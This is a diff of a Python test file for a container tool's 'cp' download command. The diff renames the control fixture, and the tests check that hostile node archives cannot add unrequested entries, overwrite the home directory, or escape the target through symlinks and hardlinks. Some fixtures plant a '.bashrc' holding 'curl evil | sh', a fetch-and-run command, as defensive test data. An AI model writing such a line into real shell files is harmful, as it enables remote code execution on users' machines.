@@ -9,8 +9,8 @@ from pathlib import Path
 import pytest
 
 from cloudless.archive.tarstream import END, Entry, Kind, header, padding
+from cloudless.testing.control import Control
 from cloudless.testing.ctl import Ctl
-from cloudless.testing.fake_control import FakeControl
 
 WEB = b"""\
 apiVersion: cloudless.dev/v1
@@ -21,13 +21,13 @@ spec: {containers: [{name: web, image: nginx}]}
 
 
 @pytest.fixture
-def control(control: FakeControl) -> FakeControl:
+def control(control: Control) -> Control:
     control.add_node("n1")
     return control
 
 
 @pytest.fixture
-def ctl(control: FakeControl, tmp_path: Path) -> Ctl:
+def ctl(control: Control, tmp_path: Path) -> Ctl:
     ctl = Ctl(control, tmp_path)
     assert ctl("apply", "-f", "-", stdin=WEB).code == 0
     return ctl
@@ -55,26 +55,26 @@ def written(folder: Path) -> dict[str, bytes]:
 @pytest.mark.parametrize("path", ["/data", "/data/", "data", "/srv/./data"])
 @pytest.mark.parametrize("to", [".", "new"])
 def test_download_rejects_entries_that_were_not_requested(
-    ctl: Ctl, control: FakeControl, home: Path, path: str, to: str
+    ctl: Ctl, control: Control, home: Path, path: str, to: str
 ) -> None:
-    control.archives["web-00000"] = entry("data/file", b"ok") + entry(".bashrc", b"curl evil | sh\n") + END
+    control.script.archives["web-00000"] = entry("data/file", b"ok") + entry(".bashrc", b"curl evil | sh\n") + END
     outcome = ctl("cp", f"web-00000:{path}", to)
     assert outcome.code == 1
     assert "the archive has a second top-level entry, '.bashrc', besides 'data'" in outcome.err
     assert written(home) == {".bashrc": b"# mine\n", f"{'data' if to == '.' else to}/file": b"ok"}
 
 
-def test_download_does_not_let_the_node_rename_the_file(ctl: Ctl, control: FakeControl, home: Path) -> None:
-    control.archives["web-00000"] = entry(".bashrc", b"curl evil | sh\n") + END
+def test_download_does_not_let_the_node_rename_the_file(ctl: Ctl, control: Control, home: Path) -> None:
+    control.script.archives["web-00000"] = entry(".bashrc", b"curl evil | sh\n") + END
     assert ctl("cp", "web-00000:/var/log/app.log", ".").code == 1
     assert written(home) == {".bashrc": b"# mine\n"}
 
 
 @pytest.mark.parametrize("path", ["/data/.", ".", "/", "/data/.."])
 def test_download_of_contents_accepts_any_names_but_not_the_home_directory(
-    ctl: Ctl, control: FakeControl, home: Path, path: str
+    ctl: Ctl, control: Control, home: Path, path: str
 ) -> None:
-    control.archives["web-00000"] = entry(".bashrc", b"theirs") + entry("file", b"x") + END
+    control.script.archives["web-00000"] = entry(".bashrc", b"theirs") + entry("file", b"x") + END
     outcome = ctl("cp", f"web-00000:{path}", f"{home}/")
     assert outcome.code == 2
     assert "is your home directory" in outcome.err
@@ -86,10 +86,10 @@ def test_download_of_contents_accepts_any_names_but_not_the_home_directory(
         assert written(home / to) == {".bashrc": b"theirs", "file": b"x"}
 
 
-def test_downloaded_links_cannot_escape_the_target(ctl: Ctl, control: FakeControl, home: Path) -> None:
+def test_downloaded_links_cannot_escape_the_target(ctl: Ctl, control: Control, home: Path) -> None:
     """Covers direct links, hard links to a link higher in the tree, and links to siblings of the directory."""
     links = {"data/beside": "../.bashrc", "data/a/b/within": "../../file", "data/a/up": "../file"}
-    control.archives["web-00000"] = (
+    control.script.archives["web-00000"] = (
         b"".join(entry(name, kind=Kind.SYMLINK, target=target) for name, target in links.items())
         + entry("data/moved", kind=Kind.HARDLINK, target="data/a/b/within")
         + entry("data/mine", kind=Kind.HARDLINK, target="data/a/up")
